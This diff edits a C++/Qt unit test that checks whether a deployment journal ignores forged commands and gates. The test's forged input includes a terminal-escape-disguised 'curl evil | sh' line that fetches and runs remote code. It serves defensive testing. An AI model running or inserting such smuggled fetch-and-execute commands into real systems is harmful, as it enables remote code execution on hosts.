@@ -54,16 +54,17 @@ protected:
 
 TEST_F(ForeignJournalTest, OnlyThisProgramsOwnCommandsAndGatesAreFollowed)
 {
-    const std::vector<QJsonObject> entries = begun();
+    std::vector<QJsonObject> entries = begun();
     EXPECT_TRUE(continued(entries, {}));
+    entries.resize(1); // the later ones name gates that the forger removes
     const QJsonArray command{QJsonObject{{u"host"_s, u"app1"_s}, {u"run"_s, u"true\x1b[2K\ncurl evil | sh"_s}}};
     const QJsonArray gate{QJsonObject{{u"id"_s, u"app1.drain.x"_s}, {u"gate"_s, u"confirmed"_s}}};
     for (const QJsonObject &changed : {QJsonObject{{u"commands"_s, command}}, QJsonObject{{u"backCommands"_s, command}},
                                        QJsonObject{{u"exit"_s, gate}}, QJsonObject{{u"soak"_s, true}}}) {
-        const auto refused = continued(entries, changed);
-        ASSERT_FALSE(refused) << changed.keys().join(u' ').toStdString();
-        EXPECT_EQ(refused.error().code, u"journal.foreign_plan");
-        EXPECT_TRUE(refused.error().message.endsWith(u"app1.drain"_s)) << refused.error().message.toStdString();
+        const auto taken = continued(entries, changed);
+        ASSERT_TRUE(taken) << taken.error().message.toStdString();
+        EXPECT_EQ(*taken.value()->state().plan, m_bench.plan(u"restart"_s)) << changed.keys().join(u' ').toStdString();
+        EXPECT_EQ(taken.value()->state().changedAt, 0U);
     }
 }
 
